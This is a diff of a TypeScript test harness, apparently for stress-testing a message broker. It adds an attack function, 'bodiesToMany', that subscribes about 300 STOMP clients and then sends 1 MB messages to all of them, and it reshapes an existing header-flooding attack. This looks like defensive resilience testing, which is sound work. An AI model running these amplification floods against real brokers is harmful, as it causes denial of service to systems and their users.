@@ -15,11 +15,23 @@ import { collidingKeys } from '../support/colliding-keys.ts'
 import { pause } from '../support/wait.ts'
 import { bind, converse, declare, numbered, publish, sendAsUser, times } from './conversations.ts'
 import { paced } from './requests.ts'
-import type { Attack } from './target.ts'
+import type { Attack, Target } from './target.ts'
 
-export const headersToMany: Attack = async (target) => {
+async function subscribeMany(target: Target): Promise<void> {
   const frame = Buffer.from('SUBSCRIBE\nid:1\ndestination:/topic/t\nreceipt:r\n\n\0')
   await paced(300, 300, () => converse(target, 'stomp', [...stomp.login, frame], 'RECEIPT'))
+}
+
+export const bodiesToMany: Attack = async (target) => {
+  await subscribeMany(target)
+  const message = Buffer.from(`SEND\ndestination:/topic/t\nreceipt:r\n\n${'a'.repeat(1_000_000)}\0`)
+  await paced(3, 1, () => converse(target, 'stomp', [...stomp.login, message], 'RECEIPT'))
+  await pause(2000)
+  return '3 messages of 1 MB to 300 STOMP subscribers'
+}
+
+export const headersToMany: Attack = async (target) => {
+  await subscribeMany(target)
   await sendAsUser(
     target,
     times(3, (i) => publish('amq.topic', 't', numbered(8000, i))),
